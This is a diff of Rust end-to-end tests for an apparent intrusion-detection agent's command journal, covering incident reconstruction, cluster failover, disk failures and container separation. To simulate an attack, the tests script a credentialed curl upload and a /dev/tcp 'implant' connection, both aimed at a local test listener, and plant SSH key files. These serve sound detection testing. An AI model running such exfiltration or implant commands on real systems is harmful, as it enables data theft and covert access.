@@ -1,4 +1,4 @@
-//! The journal with real programs, real agents and a real cluster.
+//! End-to-end journal tests with real programs, agents and a cluster.
 
 #![expect(clippy::unwrap_used, reason = "tests panic on errors")]
 
@@ -13,12 +13,13 @@ use tiercel_tests::harness::{Scope, SmallDisk, get, metric_sum, skip, system_pro
 
 use crate::containers::engine::Engine;
 use crate::containers::image;
-use crate::fleet::{Fleet, LIMIT, column};
+use crate::fleet::{Fleet, TIMEOUT, column};
 
 const PASSWORD: &str = "planted-7Hq2";
 
 impl Fleet {
-    /// Waits until a member shows this command from the journal in an incident, and returns the incident.
+    /// Waits until `member` lists the journal entry for `command` in the incident, and returns the
+    /// incident details.
     #[track_caller]
     fn wait_for_command(&self, member: usize, id: &str, command: &str) -> Value {
         let details = || {
@@ -27,23 +28,23 @@ impl Fleet {
                 .ok()
         };
 
-        // A command from an alert is listed before its journal entry has arrived. Only the journal
-        // entry adds `program`.
-        let is_wanted = |it: &Value| it["command"] == command && it["program"] != "";
+        // A command that triggered an alert is listed before its journal entry arrives. Only the
+        // journal entry sets `program`.
+        let is_match = |entry: &Value| entry["command"] == command && entry["program"] != "";
         let has_command = || {
-            details().filter(|it| {
-                it["activity"]["commands"]
+            details().filter(|incident| {
+                incident["activity"]["commands"]
                     .as_array()
                     .unwrap()
                     .iter()
-                    .any(is_wanted)
+                    .any(is_match)
             })
         };
-        wait_for(command, LIMIT, has_command)
+        wait_for(command, TIMEOUT, has_command)
             .unwrap_or_else(|_| panic!("{command}: {:#?}", details()))
     }
 
-    /// Searches the journals until the summary begins with a text.
+    /// Retries a journal search until the result's summary starts with `summary`.
     #[track_caller]
     fn search(&self, text: &str, summary: &str) -> Value {
         let request = json!({ "text": text });
@@ -53,12 +54,13 @@ impl Fleet {
                 .ok()
         };
 
-        // Agents refuse searches that come too often.
+        // Agents rate-limit searches.
         let is_found = || {
             std::thread::sleep(Duration::from_millis(300));
-            search().filter(|it| it["summary"].as_str().unwrap().starts_with(summary))
+            search().filter(|result| result["summary"].as_str().unwrap().starts_with(summary))
         };
-        wait_for(summary, LIMIT, is_found).unwrap_or_else(|_| panic!("{summary}: {:#?}", search()))
+        wait_for(summary, TIMEOUT, is_found)
+            .unwrap_or_else(|_| panic!("{summary}: {:#?}", search()))
     }
 }
 
@@ -67,7 +69,7 @@ fn commands(details: &Value) -> Vec<&str> {
 }
 
 fn command<'a>(details: &'a Value, text: &str) -> &'a Value {
-    let index = commands(details).iter().position(|it| *it == text);
+    let index = commands(details).iter().position(|line| *line == text);
     &details["activity"]["commands"][index.unwrap()]
 }
 
@@ -83,7 +85,7 @@ fn assert_in_order(text: &str, expected: &[String]) {
 }
 
 #[test]
-fn incident_keeps_all_commands_without_its_node_and_with_a_new_member() {
+fn incident_activity_survives_node_loss_and_member_replacement() {
     let Some(mut fleet) = Fleet::start("journal-intrusion", 3) else {
         return;
     };
@@ -92,13 +94,17 @@ fn incident_keeps_all_commands_without_its_node_and_with_a_new_member() {
     let server = TcpListener::bind("127.0.0.1:0").unwrap();
     let port = server.local_addr().unwrap().port();
 
-    // The same file runs on the other host under a name for which no rule alerts.
-    let program = [fs::read("/bin/sleep").unwrap(), b"of this test".to_vec()].concat();
+    // Run the same file on the other host, under a name that doesn't match any rule.
+    let program = [
+        fs::read("/bin/sleep").unwrap(),
+        b"unique to this test".to_vec(),
+    ]
+    .concat();
     fs::write(fleet.scratch.join("program"), program).unwrap();
     fleet.run(&database, "install program renamed; ./renamed 0.2");
 
-    // The twentieth command, `true alarm`, is the first that raises a warning. The implant has an
-    // open connection, and exits after 300 seconds in case the test fails to kill it.
+    // The twentieth command, `true alarm`, is the first to trigger an alert. The implant holds a
+    // connection open, and exits after 300 seconds in case the test fails to kill it.
     let quiet = |numbers: std::ops::Range<u32>| numbers.map(|number| format!("sleep 0.0{number}"));
     let mut expected = Vec::from_iter(quiet(10..24));
     expected.extend(
@@ -111,7 +117,7 @@ fn incident_keeps_all_commands_without_its_node_and_with_a_new_member() {
             "true alarm",
             "curl -s -u deploy:*** --max-time 0.2 http://127.0.0.1:PORT/upload",
         ]
-        .map(|it| it.replace("PORT", &port.to_string())),
+        .map(|line| line.replace("PORT", &port.to_string())),
     );
     expected.extend(quiet(30..38));
     expected.push("implant 300".to_owned());
@@ -125,10 +131,10 @@ fn incident_keeps_all_commands_without_its_node_and_with_a_new_member() {
          ./implant 300 <>/dev/tcp/127.0.0.1/{port} >&- 2>&- & echo $! >pid"
     );
     fleet.run(&web, &script.replace("implant 300", &start_implant));
-    let id = fleet.incident_of("web");
+    let id = fleet.wait_for_incident("web");
     let details = fleet.wait_for_command(0, &id, "implant 300");
 
-    // What else ran?
+    // The incident lists every command, including those that didn't trigger alerts.
     assert_eq!(expected.len(), 30);
     assert_in_order(&commands(&details).join("\n"), &expected);
     assert_eq!(command(&details, "ls absent")["failure"], "exit status 2");
@@ -138,15 +144,16 @@ fn incident_keeps_all_commands_without_its_node_and_with_a_new_member() {
         json!([format!("127.0.0.1:{port}")])
     );
 
-    // The script has the same origin as this test, which began before the agent. So the activity
-    // may have gaps, but only for the time when the agent was not running.
+    // The script shares its origin with this test, which started before the agent. The activity may
+    // therefore have gaps, but only for the time when the agent wasn't running.
     let gaps = details["activity"]["gaps"].as_array().unwrap();
-    assert!(
-        gaps.iter()
-            .all(|it| it.as_str().unwrap().ends_with("the agent was not running."))
-    );
+    assert!(gaps.iter().all(|gap| {
+        gap.as_str()
+            .unwrap()
+            .ends_with("the agent was not running.")
+    }));
 
-    // What must be cleaned up?
+    // The incident lists the files that need cleanup.
     let path = |name: &str| fleet.scratch.join(name).display().to_string();
     let cleanup = &details["activity"]["cleanup"];
     assert_eq!(column(cleanup, "kind"), ["key", "secret"]);
@@ -155,11 +162,11 @@ fn incident_keeps_all_commands_without_its_node_and_with_a_new_member() {
         [path(".ssh/authorized_keys"), path(".ssh/id_rsa")]
     );
 
-    // The hash of the implant is an indicator, and a search for it finds the renamed copy on
-    // `database`. That host has no incident, so it has sent no journal entries by itself.
+    // The implant's hash is an indicator, and searching for it finds the renamed copy on
+    // `database`. That host has no incident, so it hasn't uploaded any journal entries.
     let mut indicators = details["activity"]["indicators"].as_array().unwrap().iter();
     let hash = indicators
-        .find(|it| it["source"] == path("implant"))
+        .find(|indicator| indicator["source"] == path("implant"))
         .unwrap();
     let sum = Command::new("sha256sum")
         .arg(path("program"))
@@ -185,19 +192,20 @@ fn incident_keeps_all_commands_without_its_node_and_with_a_new_member() {
         0
     );
 
-    // The password is in neither journal nor activity. The search also reads compressed files.
+    // The password doesn't appear in the journal or the activity. The search covers compressed
+    // files too.
     fleet.search("deploy:***", "on 1 host");
     fleet.search(PASSWORD, "not found; 2 of 2");
     assert!(!details.to_string().contains(PASSWORD));
 
-    // Once `database` has an incident too, the two incidents are related, because both have run a
-    // file with the same hash.
+    // Once `database` has an incident too, the two incidents are related, because both ran a file
+    // with the same hash.
     fleet.run(&database, "/bin/true alarm");
-    fleet.wait_for_command(0, &fleet.incident_of("database"), "renamed 0.2");
+    fleet.wait_for_command(0, &fleet.wait_for_incident("database"), "renamed 0.2");
     let related = &fleet.wait_for_command(0, &id, "implant 300")["related"];
     assert_eq!(column(related, "relation"), ["same_indicator"]);
 
-    // The implant is listed as the only process of the incident that is still running.
+    // The implant is the incident's only running process.
     let processes = format!("/api/v1/incidents/{id}/processes");
     let running = fleet.cluster.get(0, &processes).unwrap();
     assert_eq!(column(&running["processes"], "command"), ["implant 300"]);
@@ -220,34 +228,34 @@ fn incident_keeps_all_commands_without_its_node_and_with_a_new_member() {
         "{resolved}"
     );
     fleet.run(&database, "kill $(cat pid)");
-    let has_ended = || {
+    let has_exited = || {
         fleet
             .cluster
             .get(0, &processes)
             .ok()
-            .filter(|it| it["total"] == 0)
+            .filter(|response| response["total"] == 0)
     };
     assert_eq!(
-        wait_for("the end", LIMIT, has_ended).unwrap()["hosts_checked"],
+        wait_for("the implant to exit", TIMEOUT, has_exited).unwrap()["hosts_checked"],
         1
     );
 
-    // An intruder with root kills the agent of `web` and deletes its journal. The list of processes
-    // and the search must then say that a host is missing.
+    // An attacker with root access kills the agent on `web` and deletes its journal. The process
+    // list and the search must both report the host as missing.
     web.agent.kill().unwrap();
     fs::remove_dir_all(fleet.scratch.join("web/spool")).unwrap();
     let running = fleet.cluster.get(0, &processes).unwrap();
     assert_eq!(column(&running["missing"], "hostname"), ["web"]);
     fleet.search(&sum, "on 1 host; 1 of 2 searched");
 
-    // The snapshots remove the activity from the log, so the new member must copy it from the others.
+    // Snapshots compact the activity out of the log, so the new member must copy it from its peers.
     for member in 0..3 {
         fleet
             .cluster
             .post(member, "/api/v1/cluster/snapshot", &json!({}))
             .unwrap();
     }
-    fleet.cluster.replace(2, 0, &fleet.pki, LIMIT).unwrap();
+    fleet.cluster.replace(2, 0, &fleet.pki, TIMEOUT).unwrap();
     let details = fleet.wait_for_command(2, &id, "sleep 0.010");
     assert_in_order(&commands(&details).join("\n"), &expected);
 
@@ -262,14 +270,14 @@ fn incident_keeps_all_commands_without_its_node_and_with_a_new_member() {
 }
 
 #[test]
-fn restarted_agent_goes_on_sending_and_admits_its_absence() {
+fn restarted_agent_resumes_sending_and_reports_gap() {
     let Some(fleet) = Fleet::start("journal-restart", 1) else {
         return;
     };
     let json_file = fleet.scratch.join("journal.jsonl");
     let mut web = fleet.node("web", 0, json!({ "json_file": json_file }));
     fleet.run(&web, "uname -r; /bin/true alarm");
-    let id = fleet.incident_of("web");
+    let id = fleet.wait_for_incident("web");
     fleet.wait_for_command(0, &id, "uname -r");
 
     web.agent.terminate().unwrap();
@@ -280,13 +288,13 @@ fn restarted_agent_goes_on_sending_and_admits_its_absence() {
     let gaps = details["activity"]["gaps"].to_string();
     assert!(gaps.contains("the agent was not running"), "{gaps}");
 
-    // A SIEM gets each entry once.
+    // The JSON export for SIEMs contains each entry exactly once.
     let lines = fs::read_to_string(json_file).unwrap();
     let entries = lines
         .lines()
         .map(|line| serde_json::from_str::<Value>(line).unwrap());
-    let unames =
-        entries.filter(|it| it["proc.exepath"] == "/usr/bin/uname" && it["kind"] == "exec");
+    let unames = entries
+        .filter(|entry| entry["proc.exepath"] == "/usr/bin/uname" && entry["kind"] == "exec");
     assert_eq!(
         column(&unames.collect(), "proc.cmdline"),
         ["uname -r", "uname -m"]
@@ -294,19 +302,19 @@ fn restarted_agent_goes_on_sending_and_admits_its_absence() {
 }
 
 #[test]
-fn failing_journal_stops_no_alert_and_shows_in_health() {
+fn journal_failure_is_reported_and_does_not_block_alerts() {
     let Some(fleet) = Fleet::start("journal-disk", 1) else {
         return;
     };
     let disk = SmallDisk::mount(&fleet.scratch.join("disk"), 2 << 20).unwrap();
     let web = fleet.node("web", 0, json!({ "directory": disk.path() }));
 
-    // Raises alerts until the health report has a text. The agent stays ready.
+    // Triggers alerts until the health report contains `text`. The agent must remain ready.
     let alarm_until = |text: &str| {
         let has_text = || {
             let before = web.agent.alerts().len();
             fleet.run(&web, "/bin/true alarm");
-            wait_for("the alert", LIMIT, || {
+            wait_for("the alert", TIMEOUT, || {
                 (web.agent.alerts().len() > before).then_some(())
             })
             .unwrap();
@@ -314,35 +322,35 @@ fn failing_journal_stops_no_alert_and_shows_in_health() {
                 .ok()
                 .filter(|(_, report)| report.contains(text))
         };
-        let (status, report) = wait_for(text, LIMIT, has_text).unwrap();
+        let (status, report) = wait_for(text, TIMEOUT, has_text).unwrap();
         assert_eq!(status, 200, "{report}");
     };
 
-    // Even with a full disk, the incident gets its further commands.
+    // New commands reach the incident even when the disk is full.
     disk.fill().unwrap();
     alarm_until("No space left on device");
     fleet.run(&web, "uname -s");
-    fleet.wait_for_command(0, &fleet.incident_of("web"), "uname -s");
+    fleet.wait_for_command(0, &fleet.wait_for_incident("web"), "uname -s");
     disk.free().unwrap();
 
     let hung = web.agent.daemon().pause_thread("journal").unwrap();
-    alarm_until("the journal makes no progress");
+    alarm_until("the journal is stalled");
     drop(hung);
 
-    // The search finds the damage, and still finds what is intact.
+    // The search detects the corruption and still finds the intact entries.
     fleet.run(&web, "uname -v");
     fleet.search("uname -v", "on 1 host");
-    fs::write(disk.path().join("0000000001-share.segment"), "no record").unwrap();
+    fs::write(disk.path().join("0000000001-quota.segment"), "no record").unwrap();
     let found = fleet.search("uname -v", "on 1 host");
     assert_eq!(
         found["searched"][0]["warnings"],
         json!(["its journal has gaps"])
     );
-    alarm_until("is damaged");
+    alarm_until("is corrupt");
 }
 
 #[test]
-fn incident_of_a_container_has_its_commands_and_none_of_its_neighbour() {
+fn container_incident_excludes_commands_from_other_containers() {
     const TEST: &str = "journal-docker";
     if !Path::new(&system_program("dockerd")).exists() {
         return skip(TEST, "dockerd is not installed");
@@ -351,14 +359,18 @@ fn incident_of_a_container_has_its_commands_and_none_of_its_neighbour() {
         return;
     };
 
-    // Containers detach from their engine. As a subreaper, this test keeps them in its process tree.
+    // Containers detach from their engine. Become a subreaper to keep them in this test's process
+    // tree.
     nix::sys::prctl::set_child_subreaper(true).unwrap();
     let engine = Engine::docker(&fleet.scratch).unwrap();
-    if let Err(why) = engine.prepare(&image::layer(&fleet.scratch)) {
-        return skip(TEST, &format!("Docker cannot run a container here: {why}"));
+    if let Err(reason) = engine.prepare(&image::layer(&fleet.scratch)) {
+        return skip(
+            TEST,
+            &format!("Docker cannot run a container here: {reason}"),
+        );
     }
     let _web = fleet.node_with("web", 0, Scope::ProcessTree, |config| {
-        config["containers"] = engine.section();
+        config["containers"] = engine.config_section();
         config["containers"]["metadata_timeout"] = "10s".into();
     });
 
@@ -378,7 +390,7 @@ fn incident_of_a_container_has_its_commands_and_none_of_its_neighbour() {
     run("blog", "/bin/seq 7; exec /bin/sleep 200");
     run("shop", "/bin/seq 1; /bin/true alarm; exec /bin/sleep 300");
 
-    let id = fleet.incident_of("web");
+    let id = fleet.wait_for_incident("web");
     let details = fleet.wait_for_command(0, &id, "sleep 300");
     let commands = commands(&details);
     assert!(
@@ -400,33 +412,30 @@ fn incident_of_a_container_has_its_commands_and_none_of_its_neighbour() {
 }
 
 #[test]
-fn page_says_that_a_host_keeps_no_journal() {
+fn incident_reports_disabled_journal() {
     let Some(fleet) = Fleet::start("journal-off", 1) else {
         return;
     };
     let web = fleet.node("web", 0, json!({ "enabled": false }));
     fleet.run(&web, "uname -r; /bin/true alarm");
 
-    let path = format!("/api/v1/incidents/{}", fleet.incident_of("web"));
+    let path = format!("/api/v1/incidents/{}", fleet.wait_for_incident("web"));
     let has_alert = || {
         fleet
             .cluster
             .get(0, &path)
             .ok()
-            .filter(|it| !commands(it).is_empty())
+            .filter(|incident| !commands(incident).is_empty())
     };
-    let details = wait_for("the alert", LIMIT, has_alert).unwrap();
+    let details = wait_for("the alert", TIMEOUT, has_alert).unwrap();
     assert_eq!(commands(&details), ["true alarm"]);
     let gaps = details["activity"]["gaps"].to_string();
     assert!(
-        gaps.contains("Only commands with an alert are known of web"),
+        gaps.contains("Only commands that triggered an alert are available for web"),
         "{gaps}"
     );
 
     let found = fleet.search("uname", "not found; 0 of 1 searched");
-    assert_eq!(
-        column(&found["missing"], "reason"),
-        ["its journal is disabled"]
-    );
+    assert_eq!(column(&found["missing"], "reason"), ["journal is disabled"]);
     assert!(!fleet.scratch.join("web/spool/journal").exists());
 }
